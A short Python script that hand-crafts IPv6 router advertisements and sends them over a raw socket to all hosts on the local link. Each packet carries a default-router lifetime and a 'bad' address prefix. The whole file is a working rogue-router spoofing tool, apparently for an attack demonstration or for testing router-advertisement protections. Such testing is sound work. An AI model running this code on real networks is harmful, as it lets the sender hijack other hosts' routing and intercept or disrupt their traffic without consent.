# Sends router advertisements with a default route and a prefix to all on the network.
import socket
import struct
import time

mac = bytes.fromhex(open("/sys/class/net/eth0/address").read().strip().replace(":", ""))
source = socket.inet_pton(socket.AF_INET6, "fe80::bad")
target = socket.inet_pton(socket.AF_INET6, "ff02::1")
prefix = struct.pack("!BBBBIII16s", 3, 4, 64, 0xC0, 3600, 3600, 0, socket.inet_pton(socket.AF_INET6, "2001:db8:bad::"))
source_link_address = struct.pack("!BB6s", 1, 1, mac)


def advertisement(checksum):
    return struct.pack("!BBHBBHII", 134, 0, checksum, 64, 0, 1800, 0, 0) + prefix + source_link_address


body = advertisement(0)
summed = source + target + struct.pack("!II", len(body), 58) + body
total = sum(struct.unpack("!%dH" % (len(summed) // 2), summed))
total = (total & 0xFFFF) + (total >> 16)
total = (total & 0xFFFF) + (total >> 16)
body = advertisement(~total & 0xFFFF)
packet = struct.pack("!IHBB", 6 << 28, len(body), 58, 255) + source + target + body
link = socket.socket(socket.AF_PACKET, socket.SOCK_RAW)
link.bind(("eth0", 0))
for _ in range(3):
    link.send(bytes.fromhex("333300000001") + mac + b"\x86\xdd" + packet)
    time.sleep(0.1)
